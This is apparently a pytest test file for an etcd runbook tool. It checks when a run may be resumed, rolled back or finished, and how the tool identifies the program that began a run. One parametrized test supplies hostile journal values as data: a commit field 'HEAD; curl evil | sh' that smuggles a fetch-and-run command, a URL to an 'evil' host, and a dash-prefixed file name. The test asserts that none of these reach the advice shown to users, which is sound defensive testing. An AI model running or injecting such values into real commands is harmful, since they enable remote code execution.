"""What may be done with a run, by its journal alone."""

import hashlib
import json
import re
import subprocess
import tomllib
from collections.abc import Callable
from pathlib import Path
from typing import Any

import pytest

from runbook import __version__
from runbook.base.errors import UsageError
from runbook.engine.runs import program_source
from runbook.engine.runs.run_history import RunHistory
from runbook.operate import preconditions
from runbook.operate.advice import run_commands
from runbook.restore.procedure import PROCEDURE
from tests.support.golden import golden
from tests.support.preconditions import check_finish, check_resume, check_rollback

RUN = "r-1"
JUDGES: tuple[Callable[[RunHistory], str], ...] = (
    lambda history: check_resume(history, RUN),
    lambda history: check_rollback(history, RUN, discard=True),
)


def past(state: str, **more: Any) -> RunHistory:
    header = {"version": __version__, "nodes": ["m1", "m2", "m3"]}
    return RunHistory(
        PROCEDURE.effects,
        run_id=RUN,
        status=state,
        header=header,
        lines=[{"event": "run", "at": "2026-04-09T14:00:00Z"}],
        **more,
    )


@pytest.mark.parametrize("more", [{"finishing": True}, {"finishing": True, "closed": True}])
def test_a_rollback_that_was_cut_off_while_it_tidied_up_goes_on(more: dict[str, bool]) -> None:
    """Of a failed preparation the engine removes everything itself, and only then says that it is rolled back."""
    cut_off = past("rolling-back", rollback_why="preparing failed: m1: no room", **more)
    assert check_resume(cut_off, RUN) is None
    assert check_rollback(cut_off, RUN, discard=False) is None
    if not cut_off.closed:
        assert run_commands.advised_commands(cut_off, RUN) == (f"runbook resume {RUN}",)


@pytest.mark.parametrize("state", ["complete", "unverified", "halted"])
def test_nothing_goes_on_once_finish_has_begun(state: str) -> None:
    finishing = past(state, finishing=True, absent={"m3": {}})
    for judge in JUDGES:
        with pytest.raises(UsageError, match=RUN) as caught:
            judge(finishing)
        assert caught.value.reference == "removal-begun"
        assert caught.value.next[0].startswith(f"runbook finish {RUN}")
    assert check_finish(finishing, RUN, accept=False) is None


@pytest.mark.parametrize("state", ["complete", "unverified", "halted"])
def test_a_closed_run_is_over(state: str) -> None:
    closed = past(state, finishing=True, closed=True, absent={"m3": {"LockHosts": "DONE"}})
    said = check_resume(closed, RUN), check_finish(closed, RUN, accept=True)
    assert all(said)
    golden(*map(str, said))


def test_a_complete_run_is_resumed_only_if_a_node_was_absent() -> None:
    assert check_resume(past("complete", absent={"m3": {}}), RUN) is None
    assert check_resume(past("complete"), RUN) == preconditions.NoWork.COMPLETE


def test_a_run_of_another_version_is_not_continued() -> None:
    other = RunHistory(PROCEDURE.effects, run_id=RUN, status="halted", header={"version": "0.0"})
    for judge in JUDGES:
        with pytest.raises(UsageError, match=r" 0\.0") as caught:
            judge(other)
        assert caught.value.reference == "other-version"
    with pytest.raises(UsageError) as caught:
        check_resume(RunHistory(PROCEDURE.effects), RUN)
    assert caught.value.reference == "run-never-began"


ME = ("-c", "user.name=x", "-c", "user.email=x@y")
COMMIT, SUM = "0123456789" * 4, "ab" * 32
WHEEL = {"file": "etcd_runbook-0.0-py3-none-any.whl", "sha256": SUM}
ONE_FILE = {"file": "runbook.pyz", "sha256": SUM}


@pytest.mark.parametrize(
    ("origin", "shown", "typed"),
    [
        (
            {"commit": COMMIT},
            COMMIT[:12],
            f"git archive --prefix=runbook/ -o ~/runbook-0123456.tar.gz {COMMIT} && ",
        ),
        (WHEEL, WHEEL["file"], f"sha256sum {WHEEL['file']}"),
        (ONE_FILE, "runbook.pyz", "sha256sum runbook.pyz"),
        ({}, "0.0", "runbook report"),
        (None, "0.0", "runbook report"),
        # a journal may come from a hostile host: only what has its form becomes advice
        ({"commit": "HEAD; curl evil | sh"}, "0.0", "runbook report"),
        ({"file": "https://evil/x.whl", "sha256": SUM}, "0.0", "runbook report"),
        ({"file": "-r.whl", "sha256": SUM}, "0.0", "runbook report"),
        ({"commit": ["x"]}, "0.0", "runbook report"),
        ("x" * 1000, "0.0", "runbook report"),
    ],
)
def test_the_advice_names_the_program_that_began_the_run_and_no_untrusted_source(
    origin: object, shown: str, typed: str
) -> None:
    header = {"version": "0.0", "installed": origin, "holder": "ada@bastion"}
    with pytest.raises(UsageError) as refused:
        check_resume(RunHistory(PROCEDURE.effects, run_id=RUN, status="halted", header=header), RUN)
    assert shown in refused.value.message
    assert refused.value.next[0].startswith(typed)
    assert "evil" not in str(refused.value)
    assert "pip install runbook" not in str(refused.value)
    assert "ada@bastion" in str(refused.value)


@pytest.mark.slow
def test_this_checkout_knows_its_commit(tmp_path: Path) -> None:
    root = Path(program_source.__file__).parents[3]
    git = ["git", "-C", str(root), "rev-parse", "HEAD"]
    head = subprocess.run(git, capture_output=True, text=True, check=False)
    assert head.returncode != 0 or program_source.origin() == {"commit": head.stdout.strip()}
    for setup in (
        ["init", "-q"],
        [*ME, "commit", "-q", "--allow-empty", "-m", "x"],
    ):
        subprocess.run(["git", "-C", str(tmp_path), *setup], check=True)
    for pack in (
        [],
        ["pack-refs", "--all"],
        ["worktree", "add", "-q", str(tmp_path / "other")],
        ["checkout", "-q", "--detach"],
    ):
        if pack:
            subprocess.run(["git", "-C", str(tmp_path), *pack], check=True)
        where = tmp_path / "other" if (tmp_path / "other").exists() else tmp_path
        assert program_source.COMMIT.fullmatch(program_source._read_checkout_commit(where)["commit"])
        assert program_source.COMMIT.fullmatch(program_source._read_checkout_commit(tmp_path)["commit"])
    assert program_source._read_checkout_commit(tmp_path / "other" / "none") == {}


@pytest.mark.parametrize(
    ("direct_url", "origin"),
    [
        ({"url": "file:///tmp/etcd_runbook-0.0-py3-none-any.whl", "archive_info": {"hashes": {"sha256": SUM}}}, WHEEL),
        ({"url": "https://u:p@x/etcd_runbook-0.0-py3-none-any.whl", "archive_info": {"hash": f"sha256={SUM}"}}, WHEEL),
        ({"url": "https://x/y.git", "vcs_info": {"vcs": "git", "commit_id": COMMIT}}, {"commit": COMMIT}),
        ({"url": "file:///src", "dir_info": {"editable": True}}, {}),
        (None, {}),
        ([], {}),
    ],
)
def test_the_origin_of_the_installation_is_read_from_pips_metadata(
    direct_url: object, origin: object, monkeypatch: pytest.MonkeyPatch
) -> None:
    class Distribution:
        def read_text(self, _: str) -> str | None:
            return None if direct_url is None else json.dumps(direct_url)

    monkeypatch.setattr("importlib.metadata.distribution", lambda name: Distribution())
    assert program_source._read_direct_url() == origin


def test_the_one_file_program_is_known_by_its_checksum(tmp_path: Path, monkeypatch: pytest.MonkeyPatch) -> None:
    installed = tmp_path / "bin" / "runbook"  # the name that it has in a directory of programs
    installed.parent.mkdir()
    installed.write_bytes(b"a program")
    monkeypatch.setenv("PEX", str(installed))
    assert program_source._identify_one_file() == {}, "another program's file: this one was not unpacked from it"
    (tmp_path / "PEX-INFO").touch()
    monkeypatch.setattr("sys.prefix", str(tmp_path))
    assert program_source._identify_one_file() == {
        "file": "runbook.pyz",
        "sha256": hashlib.sha256(b"a program").hexdigest(),
    }
    monkeypatch.delenv("PEX")
    assert program_source._identify_one_file() == {}


def test_no_advice_installs_a_package_by_name_from_an_index() -> None:
    project = tomllib.loads((Path(program_source.__file__).parents[3] / "pyproject.toml").read_text())["project"]
    assert project["name"] == program_source.DISTRIBUTION == "etcd-runbook"
    assert list(project["scripts"]) == ["runbook"]
    for file in Path(program_source.__file__).parents[2].rglob("*.py"):
        assert not re.search(r'pip3? install (?!"?\.|\{venv\}\.tar)', file.read_text().replace("pip install .", "")), (
            file
        )


@pytest.mark.parametrize("state", ["outage", "rolling-back"])
def test_a_state_is_told_in_words(state: str) -> None:
    with pytest.raises(UsageError) as caught:
        check_finish(past(state), RUN, accept=False)
    assert caught.value.reference == "run-not-finished"
    golden(caught.value.message)
